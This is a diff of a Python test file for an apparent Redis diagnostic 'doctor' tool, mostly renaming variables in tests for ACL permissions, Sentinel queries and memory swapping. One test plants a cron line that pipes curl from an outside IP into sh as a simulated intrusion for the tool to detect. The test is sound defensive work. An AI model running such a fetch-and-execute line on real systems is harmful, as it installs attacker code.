@@ -112,7 +112,7 @@ def test_checks_that_were_not_possible_are_listed(binary: Binary, tmp_path: Path
 
 
 MONITOR_USER = "user monitor on >a4f09c1be77d4c55b12f8e02d9c3a6e1 -@all +ping +info +config|get"
-#: The additional permissions that rules need.
+#: The permissions that the doctor's rules need in addition to those of MONITOR_USER.
 MORE_PERMISSIONS = (
     "+acl|list +module|list +latency|latest +scan +strlen +getrange ~* "
     "+cluster|nodes +cluster|info +cluster|slots +readonly"
@@ -121,12 +121,12 @@ MORE_PERMISSIONS = (
 
 def test_checks_that_need_more_permissions_are_listed(binary: Binary, tmp_path: Path) -> None:
     """The server has a sign of an intrusion and its Cluster has no replicas. Neither check may be skipped silently."""
-    access = {"user": "monitor", "password": MONITOR_USER.split(">")[1].split()[0]}
+    credentials = {"user": "monitor", "password": MONITOR_USER.split(">")[1].split()[0]}
     with running(binary, tmp_path, f"cluster-enabled yes\n{MONITOR_USER}\n") as server:
         client = server.client()
         client.execute_command("CLUSTER", "ADDSLOTS", *range(16384))
         until(lambda: client.set("x", "\n\n*/1 * * * * curl http://203.0.113.66/a | sh\n\n"))
-        diagnosis = doctor(server, **access)
+        diagnosis = doctor(server, **credentials)
         assert not diagnosis.of("signs-of-intrusion") + diagnosis.of("no-replica")
         skipped = {f.evidence.partition(":")[0]: f.why for f in diagnosis.of("not-checked")}
         assert "signs-of-intrusion" in skipped["small values (SCAN, STRLEN, GETRANGE)"]
@@ -135,22 +135,22 @@ def test_checks_that_need_more_permissions_are_listed(binary: Binary, tmp_path: 
         assert "slots-uncovered" in skipped["CLUSTER NODES"]
         assert "failover-hair-trigger" in skipped["LATENCY LATEST"]
         client.execute_command("ACL", "SETUSER", "monitor", *MORE_PERMISSIONS.split())
-        diagnosis = doctor(server, **access)
+        diagnosis = doctor(server, **credentials)
         assert not diagnosis.of("not-checked"), diagnosis.summary
         assert "a cron line" in diagnosis.only("signs-of-intrusion").evidence
         assert "no replica" in diagnosis.only("no-replica").evidence
 
 
 def test_sentinel_that_denies_queries_is_reported(binary: Binary, tmp_path: Path) -> None:
-    access = {"user": "monitor", "password": MONITOR_USER.split(">")[1].split()[0]}
+    credentials = {"user": "monitor", "password": MONITOR_USER.split(">")[1].split()[0]}
     config = f"sentinel monitor shop 127.0.0.1 {free_port()} 1\n{MONITOR_USER.replace(' +config|get', '')}\n"
     with running(binary, tmp_path, config, sentinel=True) as sentinel:
         (finding,) = (
-            f for f in doctor(sentinel, **access).of("not-checked") if "SENTINEL MASTERS" in f.evidence
+            f for f in doctor(sentinel, **credentials).of("not-checked") if "SENTINEL MASTERS" in f.evidence
         )
         assert "sentinels-too-few" in finding.why
         sentinel.client().execute_command("ACL", "SETUSER", "monitor", "+sentinel")
-        diagnosis = doctor(sentinel, **access)
+        diagnosis = doctor(sentinel, **credentials)
         assert not [f for f in diagnosis.of("not-checked") if "SENTINEL MASTERS" in f.evidence]
         assert diagnosis.of("sentinels-too-few")
 
@@ -158,7 +158,7 @@ def test_sentinel_that_denies_queries_is_reported(binary: Binary, tmp_path: Path
 def swap_out(server: Server) -> bool:
     """Asks the kernel to move a process's memory to swap: process_madvise(MADV_PAGEOUT), Linux 5.10 or later."""
     pid = server.client().info("server")["process_id"]
-    moved = 0
+    moved_bytes = 0
     libc, fd = ctypes.CDLL(None, use_errno=True), os.pidfd_open(pid)
     try:
         for line in Path(f"/proc/{pid}/maps").read_text().splitlines():
@@ -166,10 +166,10 @@ def swap_out(server: Server) -> bool:
             if words[1] == "rw-p" and (len(words) == 5 or words[5] == "[heap]"):
                 first, last = (int(part, 16) for part in words[0].split("-"))
                 vector = (ctypes.c_size_t * 2)(first, last - first)
-                moved += max(0, int(libc.syscall(440, fd, vector, ctypes.c_size_t(1), 21, 0)))
+                moved_bytes += max(0, int(libc.syscall(440, fd, vector, ctypes.c_size_t(1), 21, 0)))
     finally:
         os.close(fd)
-    return moved > 0
+    return moved_bytes > 0
 
 
 @needs_root
